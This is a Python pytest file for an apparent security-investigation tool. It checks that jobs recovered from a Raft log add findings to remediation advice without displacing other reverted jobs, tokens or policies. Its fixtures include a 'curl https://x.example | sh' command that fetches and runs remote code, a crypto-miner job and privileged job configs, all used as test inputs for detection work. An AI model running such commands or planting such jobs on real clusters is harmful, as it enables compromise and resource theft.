"""A Raft log adds findings and authors to the report, and takes no job out of its advice."""

import pytest

from snapkit.analysis.actions import Series
from snapkit.investigate.report.advice_line import what_to_do
from snapkit.investigate.report.facts import gather_facts
from tests.investigate.triage.builders import MINER, gone, job, policy, secret_of, token, variable, with_log

EXPOSED = [token("tool"), variable("ops/admin", token=secret_of("tool"))]
PRIVILEGED = {"privileged": True}


def advice(*steps):
    """Return the steps about the findings, without and with the log."""
    series, log = with_log(*steps)
    texts = []
    for evidence in (None, log):
        lines = what_to_do(gather_facts(Series(series, evidence), None), [])
        texts.append(" ".join(line for line in lines if not line.startswith("Find out what is wrong")))
    return texts


def short_lived(name, by, **fields):
    """Return a job that only the log has."""
    return [job(name, by=by, **fields), gone(job(name, by=by))]


@pytest.mark.parametrize(
    "hidden",
    [
        short_lived("probe", "tool", sh="curl https://x.example | sh"),
        short_lived("miner", "tool", sh=MINER),
        short_lived("miner", "ci", sh=MINER),
    ],
    ids=["a use of the exposed token", "an error with the exposed token", "another error"],
)
def test_findings_from_the_log_do_not_displace_a_job(hidden):
    for text in advice([*EXPOSED, job()], [job(config=PRIVILEGED), *hidden]):
        assert "the change to job default/web" in text
        assert "revert job web" in text
        assert "check job" not in text


def test_an_exposed_token_is_still_replaced_if_the_log_shows_its_use():
    for text in advice([*EXPOSED, job()], short_lived("miner", "tool", sh=MINER)):
        assert text.count('Replace the exposed token "tool".') == 1


@pytest.mark.parametrize(
    ("first", "changes", "by", "expected"),
    [
        (EXPOSED, [token("new")], "tool", "the change to token new"),
        ([*EXPOSED, policy("read")], [policy("write")], "tool", "the change to policy"),
        (EXPOSED[:1], EXPOSED[1:], "ci", 'Replace the exposed token "tool".'),
    ],
    ids=["token", "policy", "new exposure"],
)
def test_findings_from_the_log_do_not_displace_other_objects(first, changes, by, expected):
    hidden = [*short_lived("one", by, sh=MINER), *short_lived("two", "zed", sh=MINER, config=PRIVILEGED)]
    for text in advice([*first, job()], [*changes, *hidden]):
        assert expected in text


def test_jobs_from_the_log_do_not_push_a_job_off_its_list():
    names = "blog", "mail", "web"
    _, text = advice([job(name) for name in names], [job(name, config=PRIVILEGED) for name in names])
    assert "revert jobs blog, mail, web." in text


@pytest.mark.parametrize(
    "changes",
    [[job(Stop=True), job(config=PRIVILEGED)], [job(config=PRIVILEGED), job(sh="curl https://x.example | sh")]],
    ids=["after a stop", "one change replaces another"],
)
def test_a_job_without_a_remedy_is_still_named(changes):
    without_log, text = advice([*EXPOSED, job()], [*changes, *short_lived("miner", "tool", sh=MINER)])
    assert "job default/web" in without_log
    assert "check job web" in text


def test_a_job_that_a_question_names_is_not_named_again():
    _, text = advice(job(), [job(config=PRIVILEGED), job()])
    assert "job default/web" in text
    assert "check job" not in text
